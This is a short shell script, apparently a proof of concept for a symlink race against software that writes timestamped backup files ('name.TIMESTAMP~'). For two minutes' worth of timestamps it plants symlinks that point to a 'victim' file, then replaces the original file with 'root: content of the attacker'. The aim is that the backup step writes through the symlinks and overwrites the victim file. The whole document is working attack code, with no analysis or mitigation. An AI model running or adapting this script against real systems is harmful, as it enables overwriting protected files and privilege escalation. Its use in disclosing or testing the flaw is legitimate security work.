# Creates a link to the victim at every backup file name of the next two minutes.
now=$(date +%s) i=0
while [ $i -lt 120 ]; do
  ln -s "$2" "$1.$(date -u -d "@$((now + i))" +%Y-%m-%dT%H%M%SZ)~"
  i=$((i + 1))
done
rm -f "$1"
echo "root: content of the attacker" >"$1"
